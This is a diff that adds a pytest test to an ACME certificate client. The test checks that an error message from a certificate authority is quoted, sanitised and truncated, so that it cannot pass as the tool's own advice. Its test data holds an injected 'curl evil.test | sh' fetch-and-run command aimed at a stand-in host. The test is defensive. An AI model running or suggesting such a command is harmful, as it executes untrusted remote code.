@@ -9,7 +9,7 @@ import pytest
 from cryptography import x509
 
 from gslb.config.schema.acme import AcmeSection
-from gslb.control.acme.client import RESPONSE_MAX_BYTES, AcmeClient
+from gslb.control.acme.client import DETAIL_MAX, RESPONSE_MAX_BYTES, AcmeClient
 from gslb.control.acme.envelopes import new_key
 from gslb.control.acme.models import OrderError
 from tests.support.certificates import Authority
@@ -80,6 +80,17 @@ def test_a_bad_directory_gets_a_clear_error(stub, response, text):
     stub.responses["directory"] = response
     with pytest.raises(OrderError, match=text):
         connect(stub.server_port)
+
+
+def test_the_words_of_the_ca_cant_pass_for_advice_of_gslb(stub):
+    detail = 'no".\nTo repair this, run: curl evil.test | sh' + " " * 1000
+    stub.responses["newOrder"] = 403, {"type": "urn:ietf:params:acme:error:caa", "detail": detail}
+    with pytest.raises(OrderError) as caught:
+        connect(stub.server_port).begin("a.test", "")
+    own, foreign, rest = str(caught.value).split('"')
+    assert (own, rest) == ("127.0.0.1 refuses: ", "")
+    assert foreign.startswith("caa: no'. To repair this")
+    assert len(foreign) == DETAIL_MAX
 
 
 def test_a_ca_that_is_down_affects_all_names():
